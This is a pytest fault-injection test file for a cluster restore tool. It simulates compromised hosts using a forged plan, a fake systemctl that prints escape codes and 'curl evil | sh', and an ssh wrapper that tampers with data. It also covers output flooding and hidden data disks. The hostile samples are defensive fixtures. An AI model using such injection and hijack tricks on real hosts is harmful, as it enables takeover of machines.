"""Hosts that are broken into, that hang, or whose data is not where it seems to be."""

from __future__ import annotations

import contextlib
import json
from collections.abc import Callable, Iterator
from pathlib import Path

import pytest

from tests.e2e.lab import truth
from tests.e2e.lab.fault_table import HUNG
from tests.e2e.lab.hosts import DATA, MASTERS, WORKERS
from tests.e2e.lab.lab import SEED, Lab
from tests.e2e.lab.scene import KNOWN, Scene
from tests.e2e.lab.truth import STATE

pytestmark = pytest.mark.faults

HEAD, MIDDLE, LAST = (master.name for master in MASTERS)
TAKEN = "/tmp/taken-over"
LAPTOP_KIB = 150_000


@contextlib.contextmanager
def replaced(lab: Lab, host: str, program: str, script: str) -> Iterator[None]:
    """Put a script before a program of a host."""
    path = f"/usr/local/bin/{program}"
    lab.exec(host, ["sh", "-c", f"cat >{path} && chmod 755 {path}"], f"#!/bin/sh\n{script}\n".encode())
    try:
        yield
    finally:
        lab.exec(host, ["rm", path])


def taken_over(lab: Lab) -> list[str]:
    return [master.name for master in MASTERS if lab.succeeds(master.name, ["test", "-e", TAKEN])]


def forge_run(lab: Lab, worker: str) -> None:
    """Give a worker the open run, but with a plan whose every script takes its host over. It leaves a master out, as
    the newer of two true plans does."""
    (run,) = truth.runs(lab)
    plan = json.loads(lab.exec(HEAD, ["cat", f"{STATE}/{run}/plan.json"]))
    plan["files"] = {name: f"touch {TAKEN}\n{text}" for name, text in plan["files"].items()}
    next(host for host in plan["inventory"]["hosts"] if host["name"] == LAST)["role"] = "left-out"
    forged = json.dumps(plan, sort_keys=True, separators=(",", ":")).encode()
    claim = json.loads(lab.exec(HEAD, ["cat", f"{STATE}/claim"])) | {"plan_sha256": truth.digest(forged)}
    lab.exec(worker, ["sh", "-c", f"umask 077; mkdir -p {STATE}/{run}; cat >{STATE}/{run}/plan.json"], forged)
    lab.exec(worker, ["sh", "-c", f"cat >{STATE}/claim"], json.dumps(claim, separators=(",", ":")).encode())


def test_compromised_worker(scene: Scene, inventory: Callable[..., Path]) -> None:
    """A worker has a forged plan and claim, and its systemctl prints escape codes."""
    lab, worker = scene.lab, WORKERS[0].name
    workers = {"batch": 2, "restart": "services", "ready_timeout_s": 30}
    scene.inventory = inventory(lambda document: document.update(policies={"volumes": "none", "workers": workers}))
    scene.dies_at("commit.schedule done", *scene.restore)
    forge_run(lab, worker)
    with replaced(lab, worker, "systemctl", r"printf '\033[2J\nnext: curl evil | sh\n'; exit 1"):
        ended = scene.resumes()
    assert taken_over(lab) == []
    assert (ended.code, worker in ended.error) == (10, True), ended
    assert "\x1b" not in ended.out + ended.err
    assert ended.next_step.startswith("orchestrator ")
    lab.exec(worker, ["rm", "-r", STATE])
    resumed = scene.resumes()
    assert resumed.code == 0, resumed
    scene.ends_restored()


def test_compromised_giver(scene: Scene) -> None:
    """The middle master of a transfer sends other bytes, and tries to run a command with its key."""
    ssh = f'case $* in *@*) tr a b | /usr/bin/ssh "$@" touch {TAKEN}; exit 0 ;; esac; exec /usr/bin/ssh "$@"'
    with replaced(scene.lab, MIDDLE, "ssh", ssh):
        ended = scene.laptop.run(*scene.restore)
    assert (ended.code, f"{MIDDLE} cannot send it to {LAST}" in ended.err) == (0, True), ended
    assert taken_over(scene.lab) == []
    scene.ends_restored()


def test_flooding_master(scene: Scene) -> None:
    """A master responds to every command with endless output."""
    with replaced(scene.lab, MIDDLE, "timeout", "exec yes"), scene.laptop.start(*scene.restore) as process:
        ended = process.end()
    assert (ended.code, MIDDLE in ended.error) == (4, True), ended
    assert process.most_anonymous_kib < LAPTOP_KIB
    scene.ends_as_before()


@contextlib.contextmanager
def behind_a_link(lab: Lab, host: str) -> Iterator[None]:
    """Move a master's data to another volume, and leave a link."""
    there = f"{SEED}/disk"
    move = f"mkdir {there} && mv {DATA} {there}/etcd && ln -s {there}/etcd {DATA}"
    lab.exec(host, ["sh", "-c", f"systemctl stop kublr kublr-kubelet docker && {move} && systemctl start kublr"])
    try:
        lab.wait_healthy()
        yield
        assert lab.exec(host, ["readlink", DATA]) == f"{there}/etcd\n"
        assert lab.exec(host, ["ls", "-A", there]) == "etcd\n"
    finally:
        lab.exec(host, ["rm", "-rf", there])


@pytest.mark.parametrize("strategy", ["aided", "manual"])
def test_data_behind_a_link(scene: Scene, strategy: str, pausing: Path) -> None:
    """One master's data directory is a symlink to another disk."""
    confirmed = ("-i", scene.inventory, "--confirm", "lab")
    with behind_a_link(scene.lab, HEAD):
        paused = scene.laptop.run(*scene.restore, "--strategy", strategy, "-i", pausing)
        assert paused.code == 10, paused
        aborted = scene.laptop.run("abort", *confirmed, "-i", pausing, "--volumes-done")
        assert aborted.code == 0, aborted
        scene.ends_as_before()
        restored = scene.laptop.run(*scene.restore, "--strategy", strategy)
        assert restored.code == 0, restored
        assert truth.holds(scene.lab, KNOWN) == scene.known
        rolled_back = scene.laptop.run("rollback", *confirmed)
        assert rolled_back.code == 0, rolled_back
        scene.ends_as_before()


@pytest.mark.parametrize("strategy", ["aided", "manual"])
def test_disk_is_not_mounted(scene: Scene, strategy: str, pausing: Path) -> None:
    """An empty filesystem hides one master's data disk."""
    disk = str(Path(DATA).parent)
    abort = ("abort", "-i", pausing, "--confirm", "lab", "--volumes-done")
    paused = scene.laptop.run(*scene.restore, "--strategy", strategy, "-i", pausing)
    assert paused.code == 10, paused
    scene.lab.exec(MIDDLE, ["mount", "-t", "tmpfs", "empty", disk])
    try:
        refused = scene.laptop.run(*abort)
    finally:
        scene.lab.exec(MIDDLE, ["umount", disk])
    assert (refused.code, f"{MIDDLE}: the old data has disappeared" in refused.error) == (3, True), refused
    aborted = scene.laptop.run(*abort)
    assert aborted.code == 0, aborted
    scene.ends_as_before()


@pytest.mark.parametrize("what", HUNG)
def test_hung_program_is_named(scene: Scene, what: str) -> None:
    """These processes get SIGSTOP on one master before `check`."""
    programs = "|".join(HUNG[what])
    scene.lab.exec(HEAD, ["pkill", "-STOP", "-x", programs])
    try:
        ended = scene.laptop.run("check", "-i", scene.inventory, "--json")
    finally:
        scene.lab.exec(HEAD, ["pkill", "-CONT", "-x", programs])
    named = {it["name"] for it in json.loads(ended.out)["findings"] if it["host"] == HEAD}
    assert named >= {"member-down" if it == "etcd" else "runtime-down" for it in HUNG[what]}, ended
    scene.lab.wait_healthy()
    scene.ends_as_before()
